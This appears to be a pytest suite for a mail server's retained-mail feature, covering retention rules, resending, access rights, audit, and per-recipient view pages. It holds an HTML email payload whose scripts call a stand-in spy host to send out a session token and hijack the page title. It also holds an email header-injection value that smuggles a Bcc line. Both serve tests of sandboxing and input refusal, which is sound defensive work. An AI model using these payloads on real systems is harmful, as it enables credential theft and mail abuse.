"""Kept mail: docs/operate/kept-mail.md."""

import contextlib
import http.server
import json
import re
import threading
from urllib.parse import urlsplit

import pytest
from harness.admin import Admin
from harness.box import Box
from harness.browser import chromium
from harness.campaigns import Campaign
from harness.cli import Cli
from harness.contents import noise
from harness.dashboard import Dashboard
from harness.feedback import web
from harness.hosted import SENDER, Hosted, body_of, parsed
from harness.inject import Api
from harness.ports import free_port
from harness.wait import wait_until

KEEP = {"mail": [{"tenants": ["bank"], "classes": ["bulk"], "for": 0}, {"classes": ["bulk"], "for": "45d"}]}
SUPPORT, BLIND = "the-token-of-support-staff", "the-token-without-content"
TOKENS = [
    {"name": "support", "role": "operator", "token": SUPPORT, "content": True},
    {"name": "blind", "role": "operator", "token": BLIND},
]
HOSTILE = """<html><head><link rel="stylesheet" href="{spy}/sheet"><meta http-equiv="refresh" content="0;{spy}/refresh">
<style>@import url({spy}/import); h1 {{ color: rgb(0, 128, 0); background: url({spy}/background) }}</style></head>
<body onload="fetch('{spy}/script-onload')"><h1>Grüße</h1>
<img src="{spy}/picture" onerror="fetch('{spy}/script-error')">
<script>fetch('{spy}/script-' + sessionStorage.token); top.document.title = 'taken'</script>
<script src="{spy}/script-file"></script><iframe src="{spy}/frame"></iframe><object data="{spy}/object"></object>
<a href="{{{{view_url}}}}">View</a></body></html>"""


@pytest.fixture(scope="module")
def site():
    with contextlib.closing(Box("kept")) as box:
        site = Hosted(box)
        site.cli, site.admin = Cli(box), f"127.0.0.1:{free_port()}"
        box.start(config=site.config({"keep": KEEP, "admin": {"dashboard": site.admin, "tokens": TOKENS}}))
        yield site.sign_up(classes=["transactional", "normal", "bulk"], protections=[])


def delivered(site, to, **more):
    letter = {"from": SENDER, "to": to, "subject": "News", "text": "Hi", "class": "bulk", **more}
    queue_id = Api(site.port, site.secret).ok(letter)["messages"][0]["id"]
    site.box.queue_empty()
    return queue_id


def refusal(site, *words):
    done = site.cli.run("msg", *words)
    assert done.stdout == ""
    return done.returncode, done.stderr


def view_link(site, to):
    found = re.search(r"https://u\.ours\.example/\S*view\.[\w-]+", body_of(parsed(site.box.sink.all(to)[-1]), "html"))
    return urlsplit(found[0]).path


@pytest.mark.parametrize("size", [10, 20_000, 1_500_000])
def test_it_is_shown_and_sent_again_as_it_was(site, fresh, size):
    first = delivered(site, fresh, text=noise(size, size))
    shown = site.cli.ok("msg", "cat", first)
    again = site.cli.json("msg", "resend", first)
    site.box.queue_empty()
    old, new = site.box.sink.all(fresh)
    assert shown.split("\n\n", 1)[1].split() == old.content.decode().split("\r\n\r\n", 1)[1].split()
    assert body_of(parsed(new)) == body_of(parsed(old))
    assert site.is_signed(new)
    assert parsed(new)["Message-ID"] == f"<{again['message_id']}>" != parsed(old)["Message-ID"]
    assert again["id"] in site.cli.ok("msg", "trace", first)
    assert first in site.cli.ok("msg", "trace", again["id"])
    assert site.cli.ok("msg", "cat", again["id"])


def test_mail_that_was_not_kept_says_why(site, fresh):
    code, said = refusal(site, "cat", delivered(site, fresh, **{"class": "transactional"}))
    assert code == 3
    assert "{tenants: [shop], classes: [transactional], for: 7d} to keep.mail" in said
    assert "never to keep" in refusal(site, "resend", delivered(site, fresh, options=["never-keep"]))[1]
    for field, why in ((b"X-Tenant: bank", "bulk mail of bank is not"), (b"X-Postrider-Options: Never-Keep", "never")):
        queue_id = site.box.submit(fresh, field + b"\r\nX-Class: bulk\r\n\r\nHi\r\n")
        site.box.queue_empty()
        assert why in refusal(site, "cat", queue_id)[1]
    assert all(b"X-Postrider-Options" not in t.content for t in site.box.sink.all(fresh))
    assert Api(site.port, site.secret).post({"from": SENDER, "to": fresh, "text": "x", "options": ["keep"]})[0] == 422


def test_a_copy_obeys_the_rules_of_today(site, fresh):
    lines = [{"from": SENDER, "text": "Hi", "class": "bulk", "campaign": "autumn"}, {"to": fresh}]
    assert Api(site.port, site.secret).stream(lines, query="?once=true")[0] == 200
    site.box.queue_empty()
    first = site.cli.ok("msg", "find", "--recipient", fresh, "-o", "name").strip()
    site.cli.ok("msg", "resend", first)
    site.box.queue_empty()
    site.cli.ok("suppress", "add", fresh)
    assert "suppressed" in refusal(site, "resend", first)[1]
    assert "one address" in refusal(site, "resend", first, "--to", "a@dest.example\r\nBcc: b@dest.example")[1]
    site.cli.ok("msg", "resend", first, "--to", f"new-{fresh}")
    assert parsed(site.box.sink.one(f"new-{fresh}"))["To"] == f"new-{fresh}"
    site.cli.ok("campaign", "cancel", "autumn", "--tenant", "shop", "--yes")
    assert "cancelled" in refusal(site, "resend", first, "--to", f"third-{fresh}")[1]
    assert len(site.box.sink.all(fresh)) == 2


def test_queued_mail_is_not_doubled_and_deleted_mail_is_not_kept(site, fresh):
    queue_id = site.box.submit(f"later.{fresh}", b"X-Class: bulk\r\n\r\nHi\r\n")
    code, said = refusal(site, "resend", queue_id)
    assert (code, "still queued" in said) == (4, True)
    site.cli.ok("msg", "delete", queue_id)
    site.box.queue_empty()
    assert refusal(site, "cat", queue_id)[0] == 3


def test_content_needs_its_right_and_is_audited(site, fresh):
    queue_id = delivered(site, fresh)
    path, body = f"/api/v2/messages/{queue_id}/", json.dumps({"to": f"other-{fresh}"})
    for token, status in ((BLIND, 403), (SUPPORT, 200)):
        admin = Admin(site.admin, token=token)
        assert [admin.status_of(path + what) for what in ("content", "letter")] == [status] * 2
        assert admin.request("POST", path + "resend", body, {"Content-Type": "application/json"})[0] == status
    wait_until(lambda: site.cli.ok("audit").count(queue_id) >= 3)
    assert Admin(site.admin).status_of(f"/api/v2/copies/{queue_id}.{'00' * 16}") == 404


def test_each_reader_sees_her_own_copy(site, fresh):
    campaign = Campaign(site.box, "views", SENDER)
    campaign.list.write_text(f"email,name\na-{fresh},Ann\nb-{fresh},Bob\n")
    campaign.letter.write_text(
        '<p>Dear {{name}}</p><a href="{{view_url}}">View</a> <a href="{{unsubscribe_url}}">Go</a>'
    )
    campaign.send("--url", f"http://127.0.0.1:{site.port}", env={"POSTRIDER_SEND_TOKEN": site.secret})
    site.box.queue_empty()
    for to, name in ((f"a-{fresh}", "Ann"), (f"b-{fresh}", "Bob")):
        link = view_link(site, to)
        status, page = web(site.web, "GET", link)
        assert (status, f"Dear {name}" in page, "{{" in page, link in page) == (200, True, False, True)
        assert site.is_signed(site.box.sink.one(to))
        assert web(site.web, "GET", link[:-9] + link[-9:].swapcase())[0] == 404
    site.cli.ok("erase", to, "--yes")
    wait_until(lambda: web(site.web, "GET", link)[0] == 404, 60, advance=True)
    assert web(site.web, "GET", view_link(site, f"a-{fresh}"))[0] == 200


def test_a_link_that_would_lead_nowhere_is_refused(site, fresh):
    status, answer, _ = Api(site.port, site.secret).post({"from": SENDER, "to": fresh, "text": "{{view_url}}"})
    assert status == 422
    assert "keep.mail" in json.dumps(answer)


@pytest.fixture
def spy():
    class Handler(http.server.BaseHTTPRequestHandler):
        def do_GET(self):
            self.server.asked.append(self.path)
            self.send_error(404)

    with http.server.ThreadingHTTPServer(("127.0.0.1", 0), Handler) as server:
        server.asked, server.url = [], f"http://127.0.0.1:{server.server_port}"
        threading.Thread(target=server.serve_forever, daemon=True).start()
        yield server
        server.shutdown()


@pytest.mark.skipif(not chromium(), reason="needs Chromium")
def test_a_hostile_letter_in_a_browser(site, fresh, spy):
    queue_id = delivered(site, fresh, html=HOSTILE.format(spy=spy.url))
    with contextlib.closing(Dashboard()) as page:
        page.visit(site.admin, "", SUPPORT)
        page.enter("#q", queue_id)
        page.choose("letter")
        page.shows("#drawer", "Kept until", fresh)
        page.fits("kept-letter")
        page.choose("back")
        page.choose("resend")
        page.press("#drawer [value=confirm]")
        page.shows("#drawer", f"a copy of {queue_id}")
        assert (spy.asked, page.js("document.title") == "taken") == ([], False)

        page.go(f"http://127.0.0.1:{site.web}{view_link(site, fresh)}")
        page.shows("h1", "Grüße")
        page.wait("document.readyState === 'complete'")
        assert page.js("[origin, getComputedStyle(document.querySelector('h1')).color]") == ["null", "rgb(0, 128, 0)"]
        assert set(spy.asked) == {"/picture", "/background"}
